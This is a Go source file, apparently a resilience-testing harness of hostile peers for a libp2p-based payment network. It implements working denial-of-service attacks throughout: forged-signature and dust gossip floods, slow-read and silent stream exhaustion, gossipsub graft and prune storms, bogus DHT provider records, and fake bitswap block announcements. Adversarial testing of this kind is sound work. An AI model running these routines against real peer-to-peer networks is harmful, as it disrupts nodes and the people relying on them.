package hostile

import (
	"context"
	"crypto/ed25519"
	"crypto/rand"
	"crypto/sha256"
	"encoding/binary"
	"errors"
	"fmt"
	"io"
	"time"

	"github.com/ipfs/go-cid"
	pubsub "github.com/libp2p/go-libp2p-pubsub"
	pb "github.com/libp2p/go-libp2p-pubsub/pb"
	"github.com/libp2p/go-libp2p/core/network"
	"github.com/libp2p/go-libp2p/core/peer"
	"github.com/libp2p/go-libp2p/core/protocol"
	"github.com/multiformats/go-multihash"
	"google.golang.org/protobuf/proto"

	"github.com/phantom-paradox/paradox/clients/go/draft"
	"github.com/phantom-paradox/paradox/intent"
	"github.com/phantom-paradox/paradox/node/gossip"
	"github.com/phantom-paradox/paradox/p2p"
)

// Names of the network's topics and request protocols, after its prefix.
const (
	intentsTopic = gossip.TopicIntents
	roundsTopic  = gossip.TopicRound
	poolProtocol = "pool/1"
	syncProtocol = "sync/1"
)

const (
	bundleSize  = 64    // intents of a flooded bundle
	heldStreams = 4_000 // of one peer
	bitswap     = protocol.ID("/ipfs/bitswap/1.2.0")
)

func attacks() map[Kind]func(*Peer) attack {
	return map[Kind]func(*Peer) attack{
		FalseBundles: falseBundles, DustBundles: dustBundles, SlowReaders: slowReaders, SilentStreams: silentStreams,
		MeshStorms: meshStorms, FalseRecords: falseRecords, FakeProviders: fakeProviders, SilentBitswap: silentBitswap,
		WalletCrowds: walletCrowds,
	}
}

// flood publishes lists of intents that next makes.
func (p *Peer) flood(next func() ([]*intent.Signed, error)) attack {
	var topic *p2p.Topic
	return func(ctx context.Context, _ []peer.ID) (err error) {
		if topic == nil {
			ignore := func(context.Context, *p2p.Message) p2p.ValidationResult { return p2p.Ignore }
			if topic, err = p.host.Join(intentsTopic, p2p.TopicConfig{MaxBytes: intent.MaxListBytes, Validate: ignore}); err != nil {
				return err
			}
		}
		list, err := next()
		if err != nil {
			return err
		}
		return topic.Publish(ctx, intent.EncodeList(list))
	}
}

// falseBundles signs one payment, and gossips it with other signatures.
func falseBundles(p *Peer) attack {
	return p.flood(func() ([]*intent.Signed, error) {
		_, key, err := ed25519.GenerateKey(rand.Reader)
		if err != nil {
			return nil, err
		}
		good, err := p.payment(key, 1)
		if err != nil {
			return nil, err
		}

		list := make([]*intent.Signed, bundleSize)
		for n := range list {
			bad := *good
			if _, err := rand.Read(bad.Sig[:32]); err != nil {
				return nil, err
			}
			list[n] = &bad
		}
		return list, nil
	})
}

// dustBundles gossips payments that are as good as those of honest wallets.
func dustBundles(p *Peer) attack {
	var nonce uint64
	return p.flood(func() ([]*intent.Signed, error) {
		var list []*intent.Signed
		for range bundleSize {
			nonce++
			s, err := p.payment(p.cfg.Wallet, nonce)
			if err != nil {
				return nil, err
			}
			list = append(list, s)
		}
		return list, nil
	})
}

// payment is one of one base unit to the owner of the network's fees.
func (p *Peer) payment(key ed25519.PrivateKey, nonce uint64) (*intent.Signed, error) {
	from, net := intent.Key(key.Public().(ed25519.PublicKey)), p.cfg.File.Intents()
	b := &draft.Builder{From: from, Signer: from, Nonce: nonce, Now: time.Now()}
	made, err := b.Pay(net, "1", net.Mints[0].Symbol, p.cfg.File.FeeOwner.String())
	if err != nil {
		return nil, err
	}
	return intent.Sign(key, net, *made)
}

// slowReaders asks for all pooled bundles and for certificates, and reads a byte a second of the answers.
func slowReaders(p *Peer) attack {
	streams := p.holder(func(ctx context.Context, s network.Stream) {
		t := time.NewTicker(time.Second)
		defer t.Stop()
		for one := make([]byte, 1); ; {
			if _, err := s.Read(one); err != nil {
				return
			}
			select {
			case <-t.C:
			case <-ctx.Done():
				return
			}
		}
	})

	// A frame with the canonical CBOR of {"max": 64, "from": 1}, which a pool request may have as well.
	request := append([]byte{13, 0xa2, 0x63}, "max\x18\x40\x64from\x01"...)
	return func(ctx context.Context, victims []peer.ID) error {
		for _, name := range []string{poolProtocol, syncProtocol} {
			if err := streams.open(ctx, victims, p.protocol(name), request); err != nil {
				return err
			}
		}
		return nil
	}
}

func silentStreams(p *Peer) attack {
	streams := p.holder(func(ctx context.Context, s network.Stream) {
		ended := context.AfterFunc(ctx, func() { _ = s.Reset() })
		defer ended()
		_, _ = io.Copy(io.Discard, s) // until the victim has enough
	})
	return func(ctx context.Context, victims []peer.ID) error {
		for _, name := range []protocol.ID{p.protocol(poolProtocol), p.protocol(syncProtocol), bitswap} {
			if err := streams.open(ctx, victims, name, nil); err != nil {
				return err
			}
		}
		return nil
	}
}

func (p *Peer) protocol(name string) protocol.ID {
	return protocol.ID(p.cfg.File.Prefix() + "/" + name)
}

// A holder opens streams and holds them, as many as it has places.
type holder struct {
	peer   *Peer
	places chan struct{}
	hold   func(context.Context, network.Stream)
}

func (p *Peer) holder(hold func(context.Context, network.Stream)) *holder {
	return &holder{peer: p, places: make(chan struct{}, heldStreams), hold: hold}
}

var errFull = errors.New("the peer holds all the streams that it may")

func (h *holder) open(ctx context.Context, victims []peer.ID, name protocol.ID, request []byte) error {
	for _, victim := range victims {
		select {
		case h.places <- struct{}{}:
		default:
			return errFull
		}

		s, err := h.peer.host.LibP2P().NewStream(ctx, victim, name)
		if err == nil {
			_, err = s.Write(request)
		}
		if err != nil {
			<-h.places
			return fmt.Errorf("opening a stream: %w", err)
		}
		h.peer.wg.Go(func() {
			h.hold(ctx, s)
			_ = s.Reset()
			<-h.places
		})
	}
	return nil
}

// meshStorms speaks the gossip protocol on streams of its own.
func meshStorms(p *Peer) attack {
	open := map[peer.ID]network.Stream{}
	storm := &pb.RPC{Control: &pb.ControlMessage{}}
	for _, name := range []string{intentsTopic, roundsTopic} {
		topic := string(p.protocol(name))
		yes, backoff := true, uint64(0)
		storm.Subscriptions = append(storm.Subscriptions, &pb.RPC_SubOpts{Subscribe: &yes, Topicid: &topic})
		storm.Control.Graft = append(storm.Control.Graft, &pb.ControlGraft{TopicID: &topic})
		storm.Control.Prune = append(storm.Control.Prune, &pb.ControlPrune{TopicID: &topic, Backoff: &backoff})
	}

	return func(ctx context.Context, victims []peer.ID) error {
		message, err := proto.Marshal(storm)
		if err != nil {
			return err
		}
		message = append(binary.AppendUvarint(nil, uint64(len(message))), message...)

		for _, victim := range victims {
			if open[victim] == nil {
				s, err := p.host.LibP2P().NewStream(ctx, victim, pubsub.GossipSubID_v11)
				if err != nil {
					return err
				}
				open[victim] = s
			}
			if _, err := open[victim].Write(message); err != nil {
				delete(open, victim)
				return err
			}
		}
		return nil
	}
}

func falseRecords(p *Peer) attack {
	return func(ctx context.Context, _ []peer.ID) error {
		var digest [sha256.Size]byte
		if _, err := rand.Read(digest[:]); err != nil {
			return err
		}
		hash, err := multihash.Encode(digest[:], multihash.SHA2_256)
		if err != nil {
			return err
		}
		return p.host.Routing().Provide(ctx, cid.NewCidV1(cid.DagCBOR, hash), true)
	}
}

func fakeProviders(p *Peer) attack {
	return p.announce(func(s network.Stream) { _ = s.Reset() })
}

func silentBitswap(p *Peer) attack {
	return p.announce(func(s network.Stream) { _, _ = io.Copy(io.Discard, s) })
}

// announce says that the peer has the network's newest blocks, and gives requests for them to serve.
func (p *Peer) announce(serve network.StreamHandler) attack {
	p.host.LibP2P().SetStreamHandler(bitswap, serve)
	var next []cid.Cid
	return func(ctx context.Context, _ []peer.ID) error {
		if len(next) == 0 {
			if next = p.cfg.Blocks(ctx); len(next) == 0 {
				return errors.New("no node tells its blocks")
			}
		}
		block := next[0]
		next = next[1:]
		return p.host.Routing().Provide(ctx, block, true)
	}
}
